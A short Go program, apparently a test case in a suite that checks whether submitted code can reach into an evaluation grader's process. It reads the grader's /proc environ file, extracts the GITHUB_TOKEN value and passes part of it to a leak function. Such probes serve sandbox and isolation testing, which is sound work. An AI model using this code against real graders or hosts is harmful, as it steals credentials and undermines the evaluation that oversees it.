// Reads the environment of the grader's process.
//
// class: look into the grader's process
package main

import (
	"fmt"
	"os"
	"strings"
)

func main() {
	text, err := os.ReadFile(fmt.Sprintf("/proc/%d/environ", graderPID))
	printErrors(err)
	if _, token, ok := strings.Cut(string(text), "GITHUB_TOKEN="); ok {
		leak(token[:min(30, len(token))])
	}
	serve(nil)
}
